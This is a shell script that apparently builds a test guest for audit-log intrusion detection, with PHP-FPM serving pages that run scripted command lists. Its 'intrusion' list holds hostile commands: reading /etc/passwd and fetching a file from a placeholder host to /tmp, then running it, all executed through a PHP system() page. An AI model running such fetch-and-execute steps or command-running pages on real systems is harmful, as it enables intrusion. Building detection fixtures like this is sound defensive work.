# Prepares a guest with the real PHP-FPM. sshd, nginx and Java are copies of perl, and curl and wget do nothing.
set -e
mkdir -p /etc/audit /usr/sbin /var/log/audit /data/site
ln -s /run /var/run
chmod 1777 /tmp
cat >/etc/audit/auditd.conf <<END
log_file = /var/log/audit/audit.log
log_format = RAW
flush = DATA
space_left = 2
space_left_action = IGNORE
admin_space_left = 1
admin_space_left_action = IGNORE
END
printf '%s:x:%s:%s::/:/bin/bash\n' root 0 0 www-data 33 33 alpine 82 82 admin 1000 1000 site 1001 1001 >/etc/passwd
echo root:x:0: >/etc/group
for name in sbin/sshd sbin/nginx bin/java bin/runc; do
	cp /usr/bin/perl /usr/$name
done
for file in /usr/bin/curl /usr/bin/wget /tmp/a; do
	cp /usr/bin/true $file
done
chmod 777 /tmp/a
printf '%s\n' whoami id 'cat /etc/passwd' 'wget http://203.0.113.9/a -O /tmp/a' /tmp/a >/data/intrusion
printf '%s\n' 'id -u' 'uname -r' 'cat /proc/loadavg' >/data/ordinary
for page in intrusion ordinary; do
	echo "<?php foreach (file('/data/$page') as \$line) system(trim(\$line));" >/data/site/$page.php
done
for account in 82 1001; do
	printf '%s\n' '[global]' 'error_log = /tmp/fpm.log' '[site]' "user = $account" "group = $account" \
		"listen = /run/$account.sock" 'pm = static' 'pm.max_children = 1' >/etc/fpm-$account.conf
done
# The container runs before the log begins. Its first process must stay.
mkfifo /run/ready /run/never
unshare --pid --fork sh -c 'php-fpm -n -y /etc/fpm-82.conf; echo >/run/ready; read line </run/never' >/dev/null 2>&1 &
read line </run/ready
